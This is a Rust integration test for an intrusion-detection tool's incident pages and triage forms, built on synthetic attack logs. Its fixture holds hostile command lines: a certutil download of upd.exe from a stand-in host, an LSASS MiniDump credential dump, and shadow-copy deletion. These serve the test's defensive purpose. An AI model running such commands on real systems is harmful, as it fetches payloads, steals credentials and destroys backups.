//! Tests of the incident pages and their forms, without script.

use crate::support::command::{ChildGuard, watchfire};
use crate::support::http::API_PORT_OFFSET;
use crate::support::logs::{START, failure, sshd};
use crate::support::ports::reserve_ports;
use crate::support::scenarios::incident_pages::Page;
use crate::support::session::{Session, between};
use crate::support::wait::until;
use serde_json::json;
use std::fs::File;
use std::path::Path;
use std::process::Stdio;

fn process(minute: u32, host: &str, image: &str, command: &str) -> String {
    let record = json!({
        "EventTime": format!("2026-01-05T08:{minute:02}:00Z"), "Hostname": host, "EventID": 1,
        "Channel": "Microsoft-Windows-Sysmon/Operational", "User": "CORP\\nadia.d",
        "Image": format!("C:\\Windows\\System32\\{image}"), "CommandLine": command,
        "ParentImage": "C:\\Windows\\System32\\cmd.exe",
        // Only the start of this record is stored.
        "Trailer": "x".repeat(3_000),
    });
    format!("{record}\n")
}

/// Writes an intrusion that moves from ws014 to files2, a successful brute force, an IDS alert and
/// a port scan.
fn write_logs(dir: &Path) {
    let download = "certutil -urlcache -split -f http://granitepay49.example/upd.exe upd.exe";
    let dump = "rundll32.exe C:\\Windows\\System32\\comsvcs.dll, MiniDump 624 lsass.dmp full";
    let windows = [
        process(1, "ws014", "net.exe", "net group \"Domain Admins\" /domain"),
        process(2, "ws014", "certutil.exe", download),
        process(3, "ws014", "rundll32.exe", dump),
        process(9, "files2", "vssadmin.exe", "vssadmin delete shadows /all /quiet"),
    ];
    let guesses: String = (0..100).map(|secs| failure(secs, "45.2.0.3")).collect();
    let success = sshd(100, "web1", "Accepted password for root from 45.2.0.3");
    let alert = json!({
        "timestamp": "2026-01-05T08:00:00.000000+0000", "event_type": "alert", "proto": "TCP",
        "src_ip": "45.9.0.1", "src_port": 4000, "dest_ip": "10.0.0.9", "dest_port": 80,
        "alert": { "signature": "ET EXPLOIT <D-Link>", "signature_id": 2_020_899, "severity": 1 },
    });
    let probe = |n: i64| {
        let start = format!("{}.0\tC{n}\t10.0.0.65\t4000\t10.0.1.7\t{}", START + n / 20, n + 1);
        start + "\ttcp\t-\t0.01\t0\t0\tREJ\tT\tT\t0\tSr\t1\t60\t1\t40\t-\n"
    };
    std::fs::write(dir.join("windows.json"), windows.concat()).unwrap();
    std::fs::write(dir.join("auth.log"), guesses + &success).unwrap();
    std::fs::write(dir.join("eve.json"), format!("{alert}\n")).unwrap();
    std::fs::write(dir.join("conn.log"), (0..400).map(probe).collect::<String>()).unwrap();
}

/// Runs `detect --serve` on the logs until the first value is dropped.
fn serve(dir: &Path) -> (ChildGuard, Session) {
    write_logs(dir);
    let port = reserve_ports();
    let mut command = watchfire(dir);
    command.args(["detect", "windows.json", "auth.log", "eve.json", "conn.log", "--serve"]);
    command.arg(format!("127.0.0.1:{}", port + API_PORT_OFFSET)).stderr(Stdio::null());
    let child = command.stdout(File::create(dir.join("out")).unwrap()).spawn().unwrap();
    let server = ChildGuard(child);
    let printed = until("the link is printed", || {
        std::fs::read_to_string(dir.join("out")).ok().filter(|it| it.contains("Ctrl-C"))
    });
    (server, Session::sign_in(port, between(&printed, "sign-in link): ", "\n")))
}

#[test]
fn page_leads_with_the_most_severe_evidence_and_links_its_context() {
    let temp = tempfile::tempdir().unwrap();
    let (_server, admin) = serve(temp.path());
    let (page, next) = (Page::open(&admin, "ws014"), Page::open(&admin, "files2"));
    page.assert_shows("why", &["MiniDump", "LSASS memory dump"]);
    page.assert_shows("picture", &["Domain Admins", "MiniDump", "Export CSV"]);
    assert!(!page.html.contains("Matched rules"), "the page tells the attack twice");
    page.assert_shows("techniques", &["<dt>Credential Access</dt>", "T1003.001"]);
    page.assert_shows("involved", &["nadia.d", "granitepay49.example", "upd.exe"]);
    page.assert_shows("related", &[&next.id, "nadia.d"]);
    page.assert_shows("raw", &["<dt>CommandLine</dt>", "Original line"]);
    for link in page.panel("involved").split("href=\"").skip(1) {
        let link = link.split_once('"').unwrap().0;
        let body = admin.get(link).body;
        let has_events = body.contains("id=\"event-total\"") && !body.contains("No events match");
        assert!(has_events || body.contains("id=\"rows\""), "{link} finds nothing");
    }

    let guessing = Page::open(&admin, "45.2.0.3");
    guessing.assert_shows("why", &["Successful logon after brute force", "success as root"]);
    guessing.assert_shows("raw", &["<dt>user</dt><dd class=\"mono\"><a href=\"/events?q=root\""]);
    Page::open(&admin, "45.9.0.1").assert_shows("why", &["&lt;D-Link&gt;", "SID 2020899"]);
    let scan = Page::open(&admin, "10.0.0.65");
    scan.assert_shows("why", &["this destination in 10 minutes</dt><dd>"]);
    scan.assert_shows("raw", &["<dt>conn_state</dt><dd class=\"mono\"><a href=\"/events?q=REJ\""]);

    let short = admin.get(&format!("/threats/{}", &page.field("findings")[..12])).body;
    assert!(short.contains(&page.id), "{short}");
    assert!(admin.get("/incidents/inc-000000000000").body.contains("Incident not found"));
    assert_eq!(admin.get("/incidents/nonsense").status, 404);
    let preview = admin.get("/exceptions?host=10.20.0.0/99").body;
    assert!(preview.contains("invalid network") && !preview.contains("/do/except\""), "{preview}");
}

#[test]
fn served_run_searches_its_logs_page_by_page() {
    let temp = tempfile::tempdir().unwrap();
    let (_server, admin) = serve(temp.path());

    let first = admin.get("/events?q=src_ip%3A45.2.0.3").body;

    assert!(first.contains("101 of ") && first.contains("Accepted password"), "{first}");
    let (before, _) = first.split_once("\" rel=\"next\"").unwrap();
    let next = before.rsplit('"').next().unwrap().replace("&amp;", "&");
    let second = admin.get(&next).body;
    assert!(
        second.contains("Failed password") && !second.contains("Accepted password"),
        "{second}"
    );
}

#[test]
fn standalone_triage_shows_at_once_and_can_be_undone() {
    let temp = tempfile::tempdir().unwrap();
    let (_server, admin) = serve(temp.path());
    let mut page = Page::open(&admin, "ws014");
    page.act("acknowledge", &[]);
    page.assert_shows("next", &["In progress", "Assigned to <b>admin"]);
    page.undo();
    page.assert_shows("next", &[">New<", "Unassigned"]);
    page.act("contain", &[]);
    page.assert_shows("next", &["New, contained"]);
    page.undo();
    page.assert_shows("next", &[">New<"]);

    page.act("comment", &[("text", "<i>first")]);
    let comment = page.field("comment");
    page.act("edit", &[("comment", &comment), ("text", "second")]);
    page.assert_shows("history", &["second", "(edited)"]);
    page.undo();
    page.assert_shows("history", &["&lt;i&gt;first"]);
    page.act("erase", &[("comment", &comment)]);
    assert!(!page.panel("history").contains("first"));
    page.undo();
    page.assert_shows("history", &["&lt;i&gt;first"]);

    page.act("close", &[("reason", "true_positive")]);
    page.assert_shows("findings", &["True positive"]);
    page.undo();
    assert!(!page.panel("findings").contains("positive") && page.html.contains(">New<"));
    page.act("close", &[("reason", "false_positive")]);
    assert!(admin.get("/incidents?view=closed").body.contains("1 closed incident<"));
    page.act("reopen", &[]);
    page.assert_shows("next", &[">New<"]);
    page.undo();
    page.assert_shows("next", &["Closed as false positive"]);
    page.act("reopen", &[]);

    let other = Page::open(&admin, "files2").id;
    page.act("merge", &[("other", &other)]);
    page.assert_shows("findings", &["ws014", "files2"]);
    let alias = page.field("other");
    page.act("separate", &[("other", &alias)]);
    assert_ne!(Page::open(&admin, "ws014").id, Page::open(&admin, "files2").id);
    page.undo();
    page.assert_shows("details", &[&alias]);

    let finding = page.field("finding");
    page.act("split", &[("finding", &finding)]);
    page.assert_shows("history", &["moved 1 finding"]);
    assert!(!page.field("findings").contains(&finding));

    // One exception for each finding, although they are on two hosts.
    let count = page.field("findings").split(' ').count();
    let offered = page.html.split("name=\"exception\" value=\"").skip(1);
    let ids: Vec<String> = offered.map(|rest| rest.split_once('"').unwrap().0.to_owned()).collect();
    assert_eq!(ids.len(), count);

    let all_but_one: Vec<_> = ids[1..].iter().map(|id| ("exception", id.as_str())).collect();
    page.act("suppress", &all_but_one);
    page.assert_shows("next", &["Closed as expected"]);
    let listed = admin.get("/exceptions").body;
    assert!(listed.contains(&format!("<h1>{} exception", count - 1)), "{listed}");
    assert!(listed.contains("where ParentImage:"), "{listed}");
    page.undo();
    assert!(admin.get("/exceptions").body.contains("<h1>No exceptions"));
}
